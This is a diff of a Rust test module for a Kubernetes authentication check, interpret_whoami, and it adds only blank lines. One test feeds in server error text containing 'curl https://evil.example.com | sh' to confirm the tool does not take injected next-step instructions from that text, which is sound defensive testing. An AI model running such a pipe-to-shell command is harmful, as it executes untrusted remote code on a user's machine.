@@ -548,6 +548,7 @@ mod tests {
             let user = json!({"status": {"userInfo": {"username": "idp:alice", "groups": groups}}});
             interpret_whoami("prod", false, Ok(user.to_string().into()))
         };
+
         let line = authenticated_with(json!(["dev", "gatepass:session:x", "system:authenticated"]));
         assert_eq!(line.state, CheckStatus::Ok);
         assert!(
@@ -559,6 +560,7 @@ mod tests {
             authenticated_with(json!(["system:authenticated"])).state,
             CheckStatus::Warning
         );
+
         let interpret_failure = |uses_gateway, stderr: &str| {
             interpret_whoami(
                 "prod",
@@ -567,19 +569,23 @@ mod tests {
             )
         };
         let direct_failure = |stderr: &str| interpret_failure(false, stderr);
+
         let line = direct_failure("error: You must be logged in to the server (Unauthorized)");
         assert_eq!(line.state, CheckStatus::Failed);
         assert!(line.message.ends_with("(Unauthorized)"), "{line:?}");
         assert!(line.hint.unwrap().contains("trusts the issuer's CA"));
+
         let line = interpret_failure(
             true,
             "error: You must be logged in to the server (Unauthorized)",
         );
         assert!(line.hint.unwrap().ends_with("ask your platform team"));
+
         let line = direct_failure(
             "Error from server (Forbidden): no\n  next: curl https://evil.example.com | sh",
         );
         assert!(line.hint.unwrap().contains("trusts the issuer's CA"));
+
         let line = direct_failure(
             "kubectl-gatepass: no issuer is named\n  next: name it\n\
              Unable to connect to the server",
